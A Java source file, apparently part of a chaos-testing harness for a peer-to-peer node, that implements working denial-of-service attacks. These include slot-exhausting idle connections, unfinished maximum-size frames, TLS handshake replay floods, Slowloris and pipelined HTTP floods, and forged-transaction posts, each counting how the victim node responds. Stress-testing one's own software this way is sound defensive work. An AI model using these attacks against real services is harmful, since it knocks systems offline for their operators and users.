package org.alphadelta.chaos.flood;

import static java.util.Objects.requireNonNull;

import java.io.BufferedReader;
import java.io.IOException;
import java.io.InputStream;
import java.io.InputStreamReader;
import java.io.OutputStream;
import java.net.InetSocketAddress;
import java.net.Socket;
import java.nio.ByteBuffer;
import java.nio.charset.StandardCharsets;
import java.util.Arrays;
import java.util.List;
import java.util.Optional;
import java.util.concurrent.atomic.AtomicInteger;
import java.util.concurrent.atomic.AtomicReference;
import java.util.function.Function;
import java.util.function.Supplier;
import javax.net.ssl.SSLEngine;
import javax.net.ssl.SSLException;
import org.alphadelta.core.Bytes;
import org.alphadelta.core.crypto.KeyPair;
import org.alphadelta.core.crypto.NodeTls;
import org.alphadelta.harness.WireClient;
import org.alphadelta.protocol.wire.FrameKind;
import org.alphadelta.protocol.wire.PeerMessage;

/**
 * Attacks on connection slots, handshakes and timeouts. Most of them send little data but tie up
 * the node's resources.
 */
final class FloodConnections {
  private static final int PIECE = 64 * 1024;
  private static final int RESPONSE_MILLIS = 10_000;
  private static final long DRIP_MILLIS = 50;
  private static final int PIPELINED = 100;
  private static final List<String> ROUTES =
      List.of(
          "/readyz",
          "/metrics",
          "/network/genesis",
          "/network/alpha/block/latest",
          "/v1/journal/streams/genesis/events",
          "/none");

  private FloodConnections() {}

  /**
   * Returns an attack that sends a frame of maximum size but withholds the last byte. Successive
   * connections cycle through the given frame kinds. The attack counts the frames that the node
   * buffered or refused.
   */
  static FloodAttack unfinishedFrames(FrameKind... kinds) {
    AtomicInteger cursor = new AtomicInteger();
    return session -> {
      FrameKind kind = kinds[Math.floorMod(cursor.getAndIncrement(), kinds.length)];
      try (WireClient connection = session.handshake()) {
        Thread reader = session.startReader(connection, FrameKind.PONG, 0);
        connection.write(encodeFrameHeader(kind, kind.maxBytes()));
        byte[] piece = new byte[PIECE];
        try {
          for (int left = kind.maxBytes() - 3; left > 0 && session.isActive(); left -= PIECE) {
            connection.write(left < PIECE ? new byte[left] : piece);
          }
          session.addHandledByVictim(1);
          while (session.isActive() && reader.isAlive()) {
            session.pause(DRIP_MILLIS);
          }
        } catch (IOException refused) {
          session.addHandledByVictim(session.isActive() ? 1 : 0);
          throw refused;
        }
      }
    };
  }

  /** Returns the start of a frame: a length in bytes, followed by the kind's protobuf tag. */
  static byte[] encodeFrameHeader(FrameKind kind, int length) {
    int tag = kind.number() << 3 | 2;
    ByteBuffer head = ByteBuffer.allocate(6).putInt(length);
    return tag < 0x80
        ? Arrays.copyOf(head.put((byte) tag).array(), 5)
        : head.put((byte) (tag | 0x80)).put((byte) (tag >> 7)).array();
  }

  /**
   * Returns an attack that occupies one of the node's connection slots and sends nothing but
   * responses to pings. The attack counts the connections that the node accepted.
   */
  static FloodAttack idleConnections() {
    return session -> {
      try (WireClient connection = session.handshake()) {
        session.addHandledByVictim(1);
        while (session.isActive()) {
          connection.next(); // responds to pings; throws once the victim disconnects
        }
      }
    };
  }

  /**
   * Returns an attack that repeatedly completes a handshake and disconnects. The attack counts the
   * completed handshakes.
   */
  static FloodAttack reconnectFlood() {
    return session -> {
      try (WireClient connection = session.handshake()) {
        connection.send(new PeerMessage.Ping(1));
        session.addHandledByVictim(1);
      }
    };
  }

  /**
   * Returns an attack that replays one TLS ClientHello. Each replay costs the node a key generation
   * and a signature, and costs the attacker nothing. The attack counts the node's responses.
   */
  static FloodAttack handshakeFlood(KeyPair key) {
    byte[] hello = clientHello(key);
    return session -> {
      try (Socket socket = session.connect(session.victim().p2p())) {
        socket.setSoTimeout(RESPONSE_MILLIS);
        socket.getOutputStream().write(hello);
        if (socket.getInputStream().read() >= 0) {
          session.addHandledByVictim(1);
        }
      }
    };
  }

  static byte[] clientHello(KeyPair key) {
    SSLEngine engine = NodeTls.of(key).clientEngine();
    ByteBuffer out = ByteBuffer.allocate(engine.getSession().getPacketBufferSize());
    try {
      engine.wrap(ByteBuffer.allocate(0), out);
    } catch (SSLException e) {
      throw new IllegalStateException("cannot create a TLS ClientHello", e);
    }
    return Arrays.copyOf(out.array(), out.position());
  }

  /**
   * Returns an attack that sends pings with only one byte in each TLS record, and pauses after so
   * many records. The attack counts the node's pongs.
   */
  static FloodAttack singleByteFlood(int betweenPauses) {
    byte[] frame = FloodBatch.encodeFrame(new PeerMessage.Ping(1));
    return session -> {
      try (WireClient connection = session.handshake()) {
        session.startReader(connection, FrameKind.PONG, 0);
        for (int i = 0; session.isActive(); i++) {
          connection.write(new byte[] {frame[i % frame.length]});
          if (i % betweenPauses == 0) {
            session.pause(DRIP_MILLIS);
          }
        }
      }
    };
  }

  /**
   * Returns a Slowloris attack on an HTTP port. The attacker first sends a complete request, and
   * the response proves that the node has accepted the connection. The attacker then sends a
   * request header that never ends.
   */
  static FloodAttack slowRequests(Function<Victim, Optional<InetSocketAddress>> port) {
    return session -> {
      try (Socket socket = session.connect(port.apply(session.victim()).orElseThrow())) {
        socket.setSoTimeout(RESPONSE_MILLIS);
        OutputStream out = socket.getOutputStream();
        InputStream in = socket.getInputStream();
        out.write(ascii("GET /livez HTTP/1.1\r\nHost: node\r\n\r\n"));
        if (in.read() < 0) {
          throw new IOException("the victim closed the connection without a response");
        }
        session.addHandledByVictim(1);
        out.write(ascii("GET /livez HTTP/1.1\r\nHost: node\r\nX-Slow: "));
        while (session.isActive()) {
          out.write('x');
          session.pause(DRIP_MILLIS);
        }
      }
    };
  }

  /**
   * Returns an attack that pipelines many HTTP requests, with a different route for each
   * connection. The attack counts the node's responses.
   */
  static FloodAttack httpRequestFlood() {
    AtomicInteger cursor = new AtomicInteger();
    return session -> {
      String get = "GET " + ROUTES.get(Math.floorMod(cursor.getAndIncrement(), ROUTES.size()));
      try (Socket socket = session.connect(session.victim().rest().orElseThrow())) {
        String kept = get + " HTTP/1.1\r\nHost: node\r\n\r\n";
        socket.getOutputStream().write(ascii(kept.repeat(PIPELINED) + get + " HTTP/1.0\r\n\r\n"));
        BufferedReader in =
            new BufferedReader(
                new InputStreamReader(socket.getInputStream(), StandardCharsets.ISO_8859_1));
        for (String connection = in.readLine(); connection != null; connection = in.readLine()) {
          session.addHandledByVictim(connection.startsWith("Content-Length:") ? 1 : 0);
        }
      }
    };
  }

  /**
   * Returns an attack that posts forged transactions to a route of the public HTTP port over and
   * over. The attack counts the refused signatures.
   */
  static FloodAttack forgedPosts(String route, Bytes forged) {
    return refusedPosts(route, forged, "bad-signature");
  }

  /** Like {@link #forgedPosts}, but counts the refusals with this code. */
  static FloodAttack refusedPosts(String route, Bytes content, String code) {
    return session ->
        session.addHandledByVictim(countIn(post(session, route, "", content), "problem:" + code));
  }

  /**
   * Returns an attack in which all attackers post the same batch and wait for its block. The first
   * to learn that it is final takes the next one.
   */
  static FloodAttack postsAwaitingFinality(Supplier<Bytes> batches) {
    AtomicReference<Bytes> current = new AtomicReference<>(batches.get());
    return session -> {
      Bytes batch = requireNonNull(current.get());
      String response = post(session, "batch", "Prefer: wait=3600\r\n", batch);
      if (countIn(response, "\"height\":") == FloodTransactions.VALID_BATCH) {
        session.addHandledByVictim(1);
        synchronized (current) {
          if (batch.equals(current.get())) {
            current.set(batches.get());
          }
        }
      }
    };
  }

  private static String post(AttackSession session, String route, String headers, Bytes body)
      throws IOException {
    String head =
        "POST /network/transaction/"
            + route
            + " HTTP/1.0\r\n"
            + headers
            + "Content-Type: application/octet-stream\r\nContent-Length: "
            + body.length()
            + "\r\n\r\n";
    try (Socket socket = session.connect(session.victim().rest().orElseThrow())) {
      socket.setSoTimeout(RESPONSE_MILLIS);
      socket.getOutputStream().write(ascii(head));
      socket.getOutputStream().write(body.toArray());
      return new String(socket.getInputStream().readAllBytes(), StandardCharsets.UTF_8);
    }
  }

  private static int countIn(String text, String part) {
    return text.split(part, -1).length - 1;
  }

  private static byte[] ascii(String text) {
    return text.getBytes(StandardCharsets.US_ASCII);
  }
}
